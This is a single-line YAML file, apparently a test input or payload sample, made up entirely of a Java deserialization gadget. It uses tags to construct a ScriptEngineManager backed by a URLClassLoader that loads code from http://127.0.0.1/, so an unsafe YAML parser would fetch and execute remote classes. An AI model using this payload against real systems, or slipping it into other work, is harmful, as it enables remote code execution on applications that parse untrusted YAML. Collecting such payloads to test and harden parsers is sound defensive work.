a: !!javax.script.ScriptEngineManager [!!java.net.URLClassLoader [[!!java.net.URL ["http://127.0.0.1/"]]]]
